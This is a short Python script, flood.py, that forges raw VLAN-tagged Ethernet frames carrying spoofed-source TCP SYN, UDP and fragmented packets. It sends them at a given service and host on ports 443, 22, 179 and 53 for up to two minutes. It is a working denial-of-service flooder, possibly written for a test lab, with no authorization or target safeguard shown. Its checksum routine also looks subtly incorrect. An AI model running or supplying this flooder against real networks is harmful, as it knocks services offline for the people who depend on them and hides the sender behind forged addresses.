"""Usage: flood.py TRUNK MAC SERVICE HOST. Floods a service and a site's own ports on VLAN 100, for at most 2 minutes.

It writes to the trunk itself, and few of its packets draw an answer: vlan.py would be the bottleneck otherwise.
"""
import contextlib
import itertools
import random
import socket
import struct
import sys
import time

TCP, UDP = 6, 17
MOST_PACKETS = 50_000_000
trunk, mac, service, host = sys.argv[1:]
draw = random.Random(1)


def forge(target: str, protocol: int, port: int, fragment_offset: int) -> bytes:
    source = bytes([100, 64 + draw.randrange(64), draw.randrange(256), 1])
    ip = struct.pack("!BBHHHBBH4s4s", 0x45, 0, 40, 1, fragment_offset, 64, protocol, 0, source, socket.inet_aton(target))
    syn = struct.pack("!HHIIBBHI", draw.randrange(1024, 65536), port, 1, 0, 0x50, 2, 1024, 0)
    return bytes.fromhex(mac.replace(":", "") + "020000000001 8100 0064 0800") + seal(ip, 10, b"") + seal(
        syn, 16, ip[12:] + struct.pack("!HH", protocol, len(syn))
    )


def seal(header: bytes, at: int, pseudo_header: bytes) -> bytes:
    checksum = -int.from_bytes(pseudo_header + header, "big") % 0xFFFF
    return header[:at] + struct.pack("!H", checksum) + header[at + 2 :]


answered = [(service, TCP, 443, 0), (host, TCP, 22, 0)]
dropped = [(service, UDP, 53, 0), (service, TCP, 443, 100), (host, TCP, 179, 0)]
frames = [forge(*kind) for _ in range(500) for kind in answered + 30 * dropped]
wire = socket.socket(socket.AF_PACKET, socket.SOCK_RAW)
wire.bind((trunk, 0))
end = time.monotonic() + 120
for frame in itertools.islice(itertools.cycle(frames), MOST_PACKETS):
    if time.monotonic() > end:
        break
    with contextlib.suppress(OSError):  # the site's queue is full
        wire.send(frame)
